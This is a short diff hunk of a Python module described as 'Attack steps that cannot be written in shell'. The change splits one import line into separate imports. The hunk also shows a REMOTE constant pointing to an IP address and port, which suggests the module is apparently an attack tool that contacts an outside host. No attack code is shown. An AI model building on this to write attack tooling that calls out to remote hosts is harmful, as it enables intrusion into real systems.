@@ -3,7 +3,14 @@
 Attack steps that cannot be written in shell.
 """
 
-import ctypes, errno, fcntl, mmap, os, socket, struct, sys
+import ctypes
+import errno
+import fcntl
+import mmap
+import os
+import socket
+import struct
+import sys
 
 REMOTE = ("203.0.113.9", 4711)
 AT_FDCWD = -100
